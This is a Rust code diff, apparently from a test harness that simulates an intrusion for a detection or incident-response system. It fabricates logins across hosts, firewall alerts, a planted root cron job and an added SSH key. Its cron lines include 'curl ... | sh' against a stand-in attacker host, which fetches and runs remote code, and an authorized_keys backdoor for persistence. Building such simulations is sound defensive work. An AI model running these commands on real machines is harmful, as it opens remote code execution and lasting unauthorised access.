@@ -106,21 +106,47 @@ pub fn write_first_visit([web, app, db]: [&Disk; 3], last: &str) -> io::Result<V
     web.log_in(began, &login("deploy", STRANGER, &commands[0]))?;
     app.log_in(began + hop, &login("deploy", &of_web, &commands[1]))?;
     db.log_in(began + 2 * hop, &login("backup", &of_app, &commands[2]))?;
-    Ok(json!({
-        "class_uid": 2004, "severity_id": 5, "time": (began + 3 * hop).as_millisecond(),
+    Ok(alert_of_firewall(
+        began + 3 * hop,
+        last,
+        "Large upload from a database server",
+    ))
+}
+
+fn alert_of_firewall(time: Timestamp, host: &str, title: &str) -> Value {
+    json!({
+        "class_uid": 2004, "severity_id": 5, "time": time.as_millisecond(),
         "metadata": {"product": {"name": "Firewall"}},
-        "finding_info": {"uid": "upload", "title": "Large upload from a database server"},
-        "device": {"hostname": last}, "evidences": [{"dst_endpoint": {"ip": STRANGER}}],
-    }))
+        "finding_info": {"uid": "upload", "title": title},
+        "device": {"hostname": host}, "evidences": [{"dst_endpoint": {"ip": STRANGER}}],
+    })
 }
 
 /// The intruder logs in to the second host again, and leaves a job and a key. It takes a few seconds.
 pub async fn come_back(app: &Disk) -> io::Result<()> {
+    let job = format!("curl -so /dev/null http://{STRANGER}:8080/ping");
+    plant_job(app, &job, "/usr/bin/tee -a /root/.ssh/authorized_keys").await?;
+    app.append("/root/.ssh/authorized_keys", &public_key("ops"))
+}
+
+/// An intrusion that a default plan ends completely: one login to the first host, which leaves a job, and logs
+/// the start of `program`. Returns its alert.
+pub async fn visit_briefly(web: &Disk, program: &str) -> io::Result<Value> {
+    let job = format!("curl -s http://{STRANGER}:8080/ping | sh");
+    plant_job(web, &job, &format!("/usr/bin/setsid -f {program}")).await?;
+    Ok(alert_of_firewall(
+        Timestamp::now(),
+        HOSTS[0],
+        "Calls to an unknown server",
+    ))
+}
+
+async fn plant_job(disk: &Disk, job: &str, further_command: &str) -> io::Result<()> {
     tokio::time::sleep(SETTLING).await;
-    let (plant, keys) = (format!("/usr/bin/tee {JOB}"), "/root/.ssh/authorized_keys");
-    let commands = [plant.as_str(), "/usr/bin/tee -a /root/.ssh/authorized_keys"];
+    let plant = format!("/usr/bin/tee {JOB}");
+    let commands = [plant.as_str(), further_command];
     let pace = Duration::from_millis(1);
-    app.log_in(
+    disk.log_in(
         Timestamp::now(),
         &Login {
             account: "deploy",
@@ -129,11 +155,7 @@ pub async fn come_back(app: &Disk) -> io::Result<()> {
             pace,
         },
     )?;
-    app.append(
-        JOB,
-        &format!("*/5 * * * * root curl -so /dev/null http://{STRANGER}:8080/ping"),
-    )?;
-    app.append(keys, &public_key("ops"))
+    disk.append(JOB, &format!("*/5 * * * * root {job}"))
 }
 
 impl Disk {
